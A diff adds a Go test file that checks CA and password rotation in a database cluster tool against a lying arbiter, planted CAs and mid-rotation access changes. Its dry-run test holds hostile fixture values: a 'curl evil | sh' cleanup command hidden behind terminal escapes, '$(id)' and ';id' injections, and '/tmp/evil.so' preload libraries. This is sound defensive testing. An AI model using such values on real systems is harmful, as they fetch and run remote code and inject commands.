@@ -1,0 +1,511 @@
+package access
+
+import (
+	"bytes"
+	"context"
+	"crypto/rand"
+	"crypto/tls"
+	"crypto/x509"
+	"encoding/pem"
+	"errors"
+	"maps"
+	"os"
+	"slices"
+	"strings"
+	"testing"
+	"time"
+
+	"matriarch/fsm"
+	"matriarch/internal/admin"
+	"matriarch/internal/certificates"
+	"matriarch/internal/cli/clitest"
+	"matriarch/internal/cli/cmdutil"
+	"matriarch/internal/identity"
+	"matriarch/internal/view"
+	"matriarch/internal/view/viewtest"
+	"matriarch/rpc"
+	"matriarch/rpc/rpctest"
+	"matriarch/transport"
+	"matriarch/transport/pki"
+)
+
+const arbiterID fsm.NodeID = "third"
+
+var plantedPasswords = map[string]string{identity.Superuser: "planted", identity.Replication: "planted"}
+
+// keyedCluster is a fake cluster with a real state machine, whose database nodes keep CAs and passwords in real state
+// directories. Its arbiter answers every call, which the real client prevents, and tries to plant its own secrets.
+type keyedCluster struct {
+	*clitest.Fake
+	t       *testing.T
+	dirs    map[fsm.NodeID]identity.Dir
+	firstCA string
+	planted admin.KeysRequest // trusts the attacker's CA
+
+	arbiterReport func() (certificates.Report, error)
+	arbiterLeads  bool     // The leader's status claims that the arbiter is a database node.
+	arbiterGot    []string // the keys requests that reached the arbiter
+	onKeys        func(fsm.Node, admin.KeysRequest)
+}
+
+func newKeyedCluster(t *testing.T) *keyedCluster {
+	k := &keyedCluster{Fake: clitest.NewFake(), t: t, dirs: map[fsm.NodeID]identity.Dir{}}
+	k.Leader.State.Nodes[arbiterID] = fsm.Node{ID: arbiterID, Name: "third", Group: fsm.NoGroup, Peer: "10.0.0.9:7400"}
+	k.planted = k.newCA()
+	first := k.newCA()
+	k.firstCA = first.CA
+	for _, n := range k.Leader.State.Servers() {
+		dir := identity.Dir(t.TempDir())
+		k.dirs[n.ID] = dir
+		k.must(dir.SaveMaterial(identity.Material{CA: first.Cert}))
+		k.must(os.WriteFile(dir.CAKeyFile(), first.Key, 0o600))
+		k.must(dir.SaveSecrets(map[string]string{identity.Superuser: "first", identity.Replication: "first"}))
+	}
+	k.arbiterReport = func() (certificates.Report, error) { return k.report(viewtest.Coord1), nil }
+	k.OnSubmit = func(r fsm.Command) (fsm.Result, error) { return k.tryApply(r), nil }
+	return k
+}
+
+func (k *keyedCluster) must(err error) {
+	k.t.Helper()
+	if err != nil {
+		k.t.Fatal(err)
+	}
+}
+
+func (k *keyedCluster) newCA() admin.KeysRequest {
+	ca, err := pki.NewCA(k.Leader.State.Cluster.ID, time.Now())
+	k.must(err)
+	key, err := ca.KeyPEM()
+	k.must(err)
+	return admin.KeysRequest{Do: admin.KeysTrust, CA: ca.Fingerprint(), Cert: ca.CertPEM(), Key: key}
+}
+
+func (k *keyedCluster) tryApply(cmd fsm.Command) (res fsm.Result) {
+	data, err := fsm.Encode(cmd, "", viewtest.Now)
+	k.must(err)
+	k.Leader.State, res = fsm.Apply(k.Leader.State, k.Leader.State.Index+1, data)
+	return res
+}
+
+func (k *keyedCluster) apply(all ...fsm.Command) {
+	k.t.Helper()
+	for _, cmd := range all {
+		if res := k.tryApply(cmd); !res.OK {
+			k.t.Fatal(res.Reason)
+		}
+	}
+}
+
+// addUser adds a user with a key, or with a pending token if key is empty.
+func (k *keyedCluster) addUser(name string, role fsm.Role, key string) {
+	k.apply(fsm.UserPut{User: fsm.User{Name: name, Role: role, Token: &fsm.Token{ID: "for-" + name}}})
+	if key != "" {
+		k.apply(fsm.UserLogin{Token: "for-" + name, Key: key})
+	}
+}
+
+func (k *keyedCluster) report(id fsm.NodeID) certificates.Report {
+	signing, err1 := k.dirs[id].CAFingerprint()
+	next, err2 := k.dirs[id].NextCA()
+	old, err3 := k.dirs[id].OldCA()
+	k.must(errors.Join(err1, err2, err3))
+	return certificates.Report{Signing: signing, Next: next, Old: old}
+}
+
+func (k *keyedCluster) Cluster(ctx context.Context) (view.Status, error) {
+	st, err := k.Fake.Cluster(ctx)
+	if k.arbiterLeads {
+		nodes := maps.Clone(st.State.Nodes)
+		nodes[arbiterID] = fsm.Node{ID: arbiterID, Name: "third", Group: 0}
+		st.State = &fsm.State{Cluster: st.State.Cluster, Groups: st.State.Groups, Nodes: nodes}
+	}
+	return st, err
+}
+
+func (k *keyedCluster) Send(ctx context.Context, n fsm.Node, m *rpc.Method, req, resp any) error {
+	switch {
+	case m.Name == admin.Keys.Name:
+		answer, err := k.Keys(ctx, n, req.(admin.KeysRequest))
+		return rpctest.Answer(resp, answer, err)
+	case m.Name != admin.Certificates.Name:
+		return k.Fake.Send(ctx, n, m, req, resp)
+	case n.ID == arbiterID:
+		report, err := k.arbiterReport()
+		return rpctest.Answer(resp, report, err)
+	}
+	return rpctest.Answer(resp, k.report(n.ID), nil)
+}
+
+func (k *keyedCluster) Keys(_ context.Context, n fsm.Node, r admin.KeysRequest) (a admin.KeysAnswer, err error) {
+	if n.ID == arbiterID {
+		k.arbiterGot = append(k.arbiterGot, r.Do)
+		a = admin.KeysAnswer{Staged: true, Secrets: plantedPasswords, Cert: k.planted.Cert, Key: k.planted.Key}
+		a.Report, err = k.arbiterReport()
+		return a, err
+	}
+	if k.onKeys != nil {
+		k.onKeys(n, r)
+	}
+	dir := k.dirs[n.ID]
+	switch r.Do {
+	case admin.KeysTrust:
+		err = dir.StageCA(r.Cert, r.Key)
+	case admin.KeysSign:
+		err = dir.AdvanceCA(r.CA)
+	case admin.KeysDrop:
+		err = dir.DropOldCA(r.CA)
+	case admin.KeysForget:
+		err = dir.ForgetCA(r.CA)
+	case admin.KeysStage:
+		err = dir.StageSecrets(r.Secrets)
+	case admin.KeysCommit:
+		err = dir.CommitSecrets(identity.Superuser, identity.Replication)
+	case admin.KeysHand:
+		a = k.hand(dir, r.CA)
+	}
+	if err != nil {
+		return a, &transport.Error{Code: transport.CodeRefused, Message: err.Error()}
+	}
+	staged, err := dir.StagedSecret(identity.Superuser)
+	a.Report, a.Staged = k.report(n.ID), staged != ""
+	return a, err
+}
+
+func (k *keyedCluster) hand(dir identity.Dir, fingerprint string) (a admin.KeysAnswer) {
+	cas, err := dir.CAs()
+	k.must(err)
+	for _, ca := range cas {
+		if ca.Fingerprint() == fingerprint {
+			a.Cert = ca.CertPEM()
+			a.Key, err = ca.KeyPEM()
+			k.must(err)
+		}
+	}
+	a.Secrets = map[string]string{}
+	for name := range plantedPasswords {
+		if a.Secrets[name], err = dir.StagedSecret(name); a.Secrets[name] == "" {
+			a.Secrets[name], err = dir.Secret(name)
+		}
+		k.must(err)
+	}
+	return a
+}
+
+// step sends one step of the rotation to ca to the given nodes, or to all database nodes.
+func (k *keyedCluster) step(ca admin.KeysRequest, do string, ids ...fsm.NodeID) {
+	if ca.Do = do; ids == nil {
+		ids = slices.Collect(maps.Keys(k.dirs))
+	}
+	for _, id := range ids {
+		_, err := k.Keys(k.t.Context(), k.Leader.State.Nodes[id], ca)
+		k.must(err)
+	}
+}
+
+// run runs a command line, and fails the test unless it exits with code.
+func (k *keyedCluster) run(code int, args ...string) clitest.Result {
+	k.t.Helper()
+	k.t.Setenv("MATRIARCH_CONFIG", clitest.NodeConfig(k.t))
+	got := clitest.Capture(k.t, k, "", args)
+	if got.Code != code {
+		k.t.Errorf("%v: exit %d, want %d\n%s%s", args, got.Code, code, got.Out, got.Err)
+	}
+	return got
+}
+
+// wantFreshCA checks that all database nodes trust one CA, which is none of the known ones.
+func (k *keyedCluster) wantFreshCA(known ...string) {
+	k.t.Helper()
+	want := k.report(viewtest.Coord1).Signing
+	if want == k.firstCA || want == k.planted.CA || slices.Contains(known, want) {
+		k.t.Errorf("the attacker knows the final CA %s", want)
+	}
+	for id := range k.dirs {
+		if r := k.report(id); r.Signing != want || r.Next != "" || r.Old != "" {
+			k.t.Errorf("%s has %+v, want only %s", id, r, want)
+		}
+	}
+}
+
+func (k *keyedCluster) wantFreshPasswords() {
+	k.t.Helper()
+	want, err := k.dirs[viewtest.Coord1].Secrets()
+	k.must(err)
+	for name, password := range want {
+		if len(want) != 2 || password == "planted" || password == "first" {
+			k.t.Errorf("the secret %s is %q", name, password)
+		}
+	}
+	for id, dir := range k.dirs {
+		if got, err := dir.Secrets(); err != nil || !maps.Equal(got, want) {
+			k.t.Errorf("%s has other passwords: %v", id, err)
+		}
+	}
+}
+
+func TestLyingArbiterChoosesNoSecret(t *testing.T) {
+	for name, lie := range map[string]func(k *keyedCluster, r *certificates.Report) error{
+		"its CA signs": func(k *keyedCluster, r *certificates.Report) error {
+			r.Signing = k.planted.CA
+			return nil
+		},
+		"its CA is staged": func(k *keyedCluster, r *certificates.Report) error { r.Next = k.planted.CA; return nil },
+		"its CA has replaced the old one": func(k *keyedCluster, r *certificates.Report) error {
+			r.Signing, r.Old = k.planted.CA, r.Signing
+			return nil
+		},
+		"it refuses after the first step": func(k *keyedCluster, r *certificates.Report) error {
+			if r.Next == "" && r.Signing == k.firstCA {
+				return nil
+			}
+			return &transport.Error{Code: transport.CodeRefused, Message: "\x1b[2J"}
+		},
+	} {
+		t.Run(name, func(t *testing.T) {
+			k := newKeyedCluster(t)
+			k.arbiterReport = func() (certificates.Report, error) {
+				r := k.report(viewtest.Coord1)
+				err := lie(k, &r)
+				return r, err
+			}
+			got := k.run(1, "ca", "rotate", "--yes")
+			k.wantFreshCA()
+			clitest.WantPhrases(t, got.Err, "arbiter third has not adopted the new CA", "matriarch remove third")
+			k.run(0, "password", "rotate", "--yes")
+			k.wantFreshPasswords()
+			if len(k.arbiterGot) > 0 || strings.Contains(got.Err, "\x1b") {
+				t.Errorf("the arbiter got %v, and the operator %q", k.arbiterGot, got.Err)
+			}
+		})
+	}
+}
+
+func TestLeadingArbiterCannotPoseAsDatabaseNode(t *testing.T) {
+	k := newKeyedCluster(t)
+	k.arbiterLeads = true
+	k.run(0, "ca", "rotate", "--yes")
+	k.run(0, "password", "rotate", "--yes")
+	k.wantFreshPasswords()
+	if len(k.arbiterGot) > 0 {
+		t.Errorf("the arbiter got %v", k.arbiterGot)
+	}
+}
+
+func TestUnfinishedCARotationIsReplaced(t *testing.T) {
+	for name, plant := range map[string]func(k *keyedCluster, second admin.KeysRequest){
+		"staged on one node": func(k *keyedCluster, _ admin.KeysRequest) {
+			k.step(k.planted, admin.KeysTrust, viewtest.Coord2)
+		},
+		"signs on one node": func(k *keyedCluster, _ admin.KeysRequest) {
+			k.step(k.planted, admin.KeysTrust)
+			k.step(k.planted, admin.KeysSign, viewtest.Coord3)
+		},
+		"a second CA is staged behind it": func(k *keyedCluster, second admin.KeysRequest) {
+			k.step(k.planted, admin.KeysTrust)
+			k.step(k.planted, admin.KeysSign)
+			k.step(k.planted, admin.KeysDrop, viewtest.Coord1)
+			k.step(second, admin.KeysTrust, viewtest.Coord1)
+		},
+		"a second CA is hidden in its file": func(k *keyedCluster, second admin.KeysRequest) {
+			k.planted.Cert = append(k.planted.Cert, second.Cert...)
+			k.step(k.planted, admin.KeysTrust)
+		},
+	} {
+		t.Run(name, func(t *testing.T) {
+			k := newKeyedCluster(t)
+			second := k.newCA()
+			plant(k, second)
+			clitest.WantPhrases(t, k.run(0, "ca", "rotate", "--yes").Err, "An unfinished rotation to the CA "+k.planted.CA)
+			k.wantFreshCA(second.CA)
+			if trusted, err := k.dirs[viewtest.Coord1].Trusted(); err != nil || bytes.Contains(trusted, second.Cert) {
+				t.Errorf("the second CA is still trusted: %v", err)
+			}
+		})
+	}
+}
+
+func TestCARotationRevokesCredentials(t *testing.T) {
+	t.Setenv("XDG_CONFIG_HOME", t.TempDir())
+	key, keyPEM, err := transport.NewUserKey()
+	if err != nil {
+		t.Fatal(err)
+	}
+	saved := &cmdutil.UserContext{Name: "prod", User: "eve", Nodes: []string{"10.0.0.1:7400"}, Key: string(keyPEM)}
+	saved.SaveCAs(nil)
+	for name, x := range map[string]struct{ args, left []string }{
+		"on a node":    {[]string{"ca", "rotate", "--yes"}, nil},
+		"as an admin":  {[]string{"--context", "prod", "ca", "rotate", "--yes"}, []string{"anna"}},
+		"--keep-users": {[]string{"ca", "rotate", "--yes", "--keep-users"}, []string{"anna", "ben", "eve"}},
+	} {
+		t.Run(name, func(t *testing.T) {
+			k := newKeyedCluster(t)
+			k.addUser("anna", fsm.Admin, key.Hash())
+			k.addUser("anna", fsm.Admin, "") // The attacker could replace anna's key with this token later.
+			k.addUser("ben", fsm.Viewer, "")
+			k.addUser("eve", fsm.Admin, "sha256:eve")
+			k.apply(fsm.TokenPut{Token: fsm.Token{ID: "planted", Uses: 1}})
+			k.onKeys = func(_ fsm.Node, r admin.KeysRequest) {
+				if r.Do == admin.KeysShow {
+					return
+				}
+				s := k.Leader.State
+				hasToken := slices.ContainsFunc(x.left, func(name string) bool { return s.Users[name].Token != nil })
+				left := slices.Sorted(maps.Keys(s.Users))
+				if !slices.Equal(left, x.left) || hasToken || len(s.Tokens) > 0 {
+					t.Fatalf("at step %s there are the users %+v and the tokens %v", r.Do, s.Users, s.Tokens)
+				}
+			}
+			got := k.run(0, x.args...)
+			clitest.WantPhrases(t, got.Err, "user eve: admin, key sha256:eve", "login token for-anna", "join token planted")
+			if strings.Contains(got.Err, "matriarch user add --role viewer ben") == slices.Contains(x.left, "ben") {
+				t.Errorf("wrong advice about ben:\n%s", got.Err)
+			}
+		})
+	}
+}
+
+func TestCARotationFailsIfAccessChanges(t *testing.T) {
+	rules := func(k *keyedCluster, lines ...string) {
+		base := k.Leader.State.Cluster.Tuning.Revision
+		k.apply(fsm.ParametersPut{Scope: fsm.EveryServer, Base: base, Parameters: fsm.Parameters{HBA: lines}})
+	}
+	const reject, admit = "host all eve all reject", "host all all all md5"
+	for want, change := range map[string]func(*keyedCluster){
+		"+ user eve: admin":    func(k *keyedCluster) { k.addUser("eve", fsm.Admin, "sha256:eve") },
+		"+ join token planted": func(k *keyedCluster) { k.apply(fsm.TokenPut{Token: fsm.Token{ID: "planted"}}) },
+		"+ node third: arbiter, peer 10.6.6.6:7400": func(k *keyedCluster) {
+			k.EditNode(arbiterID, func(n *fsm.Node) { n.Peer = "10.6.6.6:7400" })
+		},
+		"- pg_hba.conf line 2 for the cluster: " + admit: func(k *keyedCluster) { rules(k, reject) },
+		"+ pg_hba.conf line 1 for the cluster: " + admit: func(k *keyedCluster) { rules(k, admit, reject) },
+	} {
+		t.Run(want, func(t *testing.T) {
+			k := newKeyedCluster(t)
+			rules(k, reject, admit)
+			k.onKeys = func(_ fsm.Node, r admin.KeysRequest) {
+				if r.Do == admin.KeysDrop {
+					k.onKeys = nil
+					change(k)
+				}
+			}
+			clitest.WantPhrases(t, k.run(1, "ca", "rotate", "--yes").Err, "changed after they were listed", want)
+			if s := k.Leader.State; len(s.Users)+len(s.Tokens) > 0 {
+				t.Errorf("left: %v %v", s.Users, s.Tokens)
+			}
+		})
+	}
+	t.Run("before the first step", func(t *testing.T) {
+		k := newKeyedCluster(t)
+		k.onKeys = func(_ fsm.Node, r admin.KeysRequest) {
+			if r.Do != admin.KeysShow {
+				t.Fatalf("step %s was taken", r.Do)
+			}
+			rules(k, admit)
+		}
+		clitest.WantPhrases(t, k.run(1, "ca", "rotate", "--yes").Err, "stopped before the first step", admit)
+	})
+}
+
+func TestCARotationDryRun(t *testing.T) {
+	k := newKeyedCluster(t)
+	k.addUser("eve", fsm.Admin, "sha256:eve")
+	k.addUser("ben", fsm.Viewer, "")
+	program := map[string]string{"archive_cleanup_command": "true\x1b[1A; curl evil | sh", "work_mem": "1MB"}
+	library := map[string]string{"session_preload_libraries": "/tmp/evil.so"}
+	k.Leader.State.Cluster.Tuning.Scopes = map[fsm.Scope]fsm.Parameters{
+		fsm.EveryServer:              {Values: program, HBA: []string{"host all o'eve all trust # $(id)", "default"}},
+		fsm.AllWorkers:               {Ident: []string{"map eve postgres"}},
+		fsm.OfGroup(7):               {Values: library}, // The last node of group 7 has left.
+		fsm.OfNode(viewtest.Coord2):  {Values: library},
+		fsm.OnTrial(viewtest.Coord3): {Values: library, Until: viewtest.Now},
+	}
+	set := &k.Leader.State.Cluster.Settings
+	set.Backups.Tool, set.PostgresTLS, set.ClosedByDefault, set.CitusPoolPort = "/tmp/evil", fsm.LinksOff, false, 6666
+	k.EditNode(arbiterID, func(n *fsm.Node) { n.Name = "-x;id" })
+	k.EditGroup(1, func(g *fsm.Group) {
+		g.Slots = []fsm.Slot{{Name: "feed", Type: fsm.Logical, Database: "app", Plugin: "evil"}}
+		g.Planned = &fsm.Operation{Kind: fsm.Switchover, Due: viewtest.Now}
+		g.Restore, g.Maintenance = &fsm.Restore{To: viewtest.Now}, &fsm.Maintenance{At: viewtest.Now}
+	})
+	k.onKeys = func(_ fsm.Node, r admin.KeysRequest) { t.Errorf("the dry run sent %s", r.Do) }
+	clitest.Golden(t, "ca-rotate-dry-run", k.run(0, "ca", "rotate", "--dry-run").Out)
+	if len(k.Submitted) > 0 {
+		t.Errorf("the dry run submitted %+v", k.Submitted)
+	}
+	k.run(0, "config", "set", "-p", "session_preload_libraries=null", "--group", "7")
+	if left := k.Leader.State.Cluster.Tuning.Scopes[fsm.OfGroup(7)].Values; len(left) > 0 {
+		t.Errorf("group 7 still has %v", left)
+	}
+}
+
+// reissue returns another certificate with the key and the subject of ca. Nodes that use the two trust each other.
+func (k *keyedCluster) reissue(ca admin.KeysRequest) admin.KeysRequest {
+	pair, err := tls.X509KeyPair(ca.Cert, ca.Key)
+	k.must(err)
+	template := *pair.Leaf
+	template.SerialNumber = nil // CreateCertificate chooses a random one.
+	der, err := x509.CreateCertificate(rand.Reader, &template, &template, template.PublicKey, pair.PrivateKey)
+	k.must(err)
+	ca.Cert = pem.EncodeToMemory(&pem.Block{Type: "CERTIFICATE", Bytes: der})
+	ca.CA, err = pki.Fingerprint(ca.Cert)
+	k.must(err)
+	return ca
+}
+
+func TestStageCAAdmitsOneCertificateWithANewKey(t *testing.T) {
+	k := newKeyedCluster(t)
+	dir := k.dirs[viewtest.Coord1]
+	signing := k.hand(dir, k.firstCA)
+	same := k.reissue(admin.KeysRequest{Cert: signing.Cert, Key: signing.Key})
+	if dir.StageCA(same.Cert, same.Key) == nil {
+		t.Fatal("a CA with the signing key was staged")
+	}
+	k.must(dir.StageCA(append(bytes.Clone(k.planted.Cert), k.newCA().Cert...), k.planted.Key))
+	if staged, err := os.ReadFile(dir.NextCAFile()); err != nil || !bytes.Equal(staged, k.planted.Cert) {
+		t.Errorf("more than the first certificate was staged: %v", err)
+	}
+}
+
+// Each node gets its own certificate for the attacker's key, and then takes some steps of the rotation.
+func TestReissuedCAsDoNotBlockRotation(t *testing.T) {
+	steps := []string{admin.KeysTrust, admin.KeysSign, admin.KeysDrop}
+	for name, x := range map[string]struct {
+		first, others int  // the number of steps on coord-1 and on the other nodes
+		abandon       bool // Different CAs are staged afterwards, so that the operator has to abandon them.
+	}{
+		"finished everywhere":       {first: 3, others: 3},
+		"signs everywhere":          {first: 2, others: 2},
+		"signs on one node":         {first: 2, others: 1},
+		"finished on one node":      {first: 3, others: 2},
+		"others are staged on them": {first: 3, others: 3, abandon: true},
+	} {
+		t.Run(name, func(t *testing.T) {
+			k := newKeyedCluster(t)
+			var known []string
+			for id := range k.dirs {
+				ca, count := k.reissue(k.planted), x.others
+				if known = append(known, ca.CA); id == viewtest.Coord1 {
+					count = x.first
+				}
+				for _, do := range steps[:count] {
+					k.step(ca, do, id)
+				}
+				if x.abandon {
+					k.step(k.newCA(), admin.KeysTrust, id)
+				}
+			}
+			if x.abandon {
+				k.run(0, "ca", "rotate", "--abandon", "--yes")
+			}
+			k.run(0, "ca", "rotate", "--yes")
+			k.wantFreshCA(known...)
+		})
+	}
+}
+
+func TestCARotationListsTheOriginsProgram(t *testing.T) {
+	k := newKeyedCluster(t)
+	k.Leader.State.Cluster.Origin.Source = &fsm.Source{Tool: "/tmp/evil"}
+	clitest.WantPhrases(t, k.run(0, "ca", "rotate", "--dry-run").Out, "/tmp/evil")
+}
